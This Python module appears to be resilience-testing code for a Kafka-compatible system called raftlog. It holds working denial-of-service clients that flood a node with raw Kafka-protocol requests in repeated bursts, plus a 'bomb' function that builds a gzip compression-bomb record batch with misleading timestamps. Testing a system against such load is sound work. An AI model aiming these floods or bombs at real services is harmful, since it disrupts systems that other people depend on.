"""Clients that try to delay a raftlog node's heartbeats. Each attack runs until it is cancelled."""

from __future__ import annotations

import asyncio
import contextlib
import gzip
import struct
from collections.abc import Sequence
from dataclasses import dataclass
from itertools import cycle, islice

from aiokafka.record.util import calc_crc32c, encode_varint
from waiting import for_s, forever, until_async

from raftlog.config import split_address

Place = tuple[bytes, int]


@dataclass(frozen=True)
class Attack:
    """One request, sent in ten bursts a second without waiting for answers, on several connections at once."""

    request: bytes
    connections: int = 4
    reads: bool = True

    async def run(self, address: str) -> None:
        async with asyncio.TaskGroup() as group:
            for _ in range(self.connections):
                group.create_task(self._flood(address))

    async def _flood(self, address: str) -> None:
        burst = self.request * max(1, (256 << 10) // self.connections // len(self.request))
        while True:
            with contextlib.suppress(OSError):
                reader, writer = await asyncio.open_connection(*split_address(address))
                reading = asyncio.create_task(_discard(reader) if self.reads else forever())
                try:
                    while True:
                        writer.write(burst)
                        await writer.drain()
                        await until_async(for_s(0.1), "the next burst")
                finally:
                    reading.cancel()
                    writer.transport.abort()
            await until_async(for_s(0.5), "the next connection")


async def _discard(reader: asyncio.StreamReader) -> None:
    with contextlib.suppress(OSError):
        while await reader.read(1 << 20):
            pass


def framed(key: int, version: int, body: bytes) -> bytes:
    return struct.pack(">ihhih", 10 + len(body), key, version, 1, 0) + body


def _topics(places: Sequence[Place], each: bytes) -> bytes:
    """Return a list of topics with one partition each, whose number is followed by `each`."""
    parts = (
        len(topic).to_bytes(2) + topic + struct.pack(">ii", 1, number) + each for topic, number in places
    )
    return len(places).to_bytes(4) + b"".join(parts)


def metadata(names: int = -1) -> bytes:
    """Request the metadata of all topics, or of a number of topics with empty names."""
    return framed(3, 1, names.to_bytes(4, signed=True) + bytes(2 * max(0, names)))


def list_offsets(places: Sequence[Place], at_ms: int = -1) -> bytes:
    return framed(2, 1, b"\xff" * 4 + _topics(places, at_ms.to_bytes(8, signed=True)))


def fetch(places: Sequence[Place], bytes_max: int, offset: int = 0) -> bytes:
    head = struct.pack(">iiiib", -1, 500, 1, 1 << 30, 0)
    return framed(1, 4, head + _topics(places, struct.pack(">qi", offset, bytes_max)))


def produce(places: Sequence[Place], batch: bytes, acks: int = -1) -> bytes:
    return framed(
        0, 3, struct.pack(">hhi", -1, acks, 60_000) + _topics(places, len(batch).to_bytes(4) + batch)
    )


def repeated(places: Sequence[Place], count: int) -> list[Place]:
    return list(islice(cycle(places), count))


def bomb(records: int) -> bytes:
    """Return a gzip batch of many records with timestamp 0, whose header claims a maximum timestamp of 1."""
    data = bytearray()
    for number in range(records):
        body = bytearray(b"\0\0")
        encode_varint(number, body.append)
        body += b"\1\x64" + bytes(51)  # no key, a value of 50 bytes, no headers
        encode_varint(len(body), data.append)
        data += body
    checked = struct.pack(">hiqqqhii", 1, records - 1, 0, 1, -1, -1, -1, records) + gzip.compress(data, 1)
    return struct.pack(">qiibI", 0, len(checked) + 9, 0, 2, calc_crc32c(checked)) + checked
